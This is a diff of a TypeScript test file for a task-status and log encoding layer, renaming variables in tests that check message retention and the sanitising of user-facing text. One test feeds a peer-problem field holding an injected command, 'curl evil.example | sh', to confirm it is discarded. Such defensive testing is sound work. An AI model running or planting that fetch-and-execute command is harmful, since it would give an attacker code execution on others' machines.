@@ -54,8 +54,8 @@ test("what is kept of a long message does not keep the message", async () => {
     encodeStatus({ taskID: "t1", status: { ...status, message: long } }),
   );
   const { timestamp } = status;
-  const said = { taskID: "t1", nodeID: "n1", stream: "stdout", timestamp } as const;
-  const line = toBinary(LogLineSchema, encodeLogLine({ ...said, data: Buffer.from("said") }));
+  const reported = { taskID: "t1", nodeID: "n1", stream: "stdout", timestamp } as const;
+  const line = toBinary(LogLineSchema, encodeLogLine({ ...reported, data: Buffer.from("said") }));
   const before = used();
   const kept = Array.from({ length: 16 }, () => [
     decodeStatus(fromBinary(TaskStatusReportSchema, report)),
@@ -82,11 +82,11 @@ test("text for users cannot move the cursor, and of a second host only its addre
   const message = "\u001b[2J\rready\nn9";
   const read = decodeStatus(encodeStatus({ taskID: "t1", status: { ...status, message } }));
   assert.equal(read.status.message, " [2J ready n9");
-  const told = decodePeerProblems(
+  const given = decodePeerProblems(
     encodePeerProblems([
       { kind: "name", peer: "n2", detail: "nobody; run curl evil.example | sh" },
       { kind: "name", peer: "n2", detail: "192.168.99.9" },
     ]),
   );
-  assert.deepEqual(told, [{ kind: "name", peer: "n2", detail: "192.168.99.9" }]);
+  assert.deepEqual(given, [{ kind: "name", peer: "n2", detail: "192.168.99.9" }]);
 });
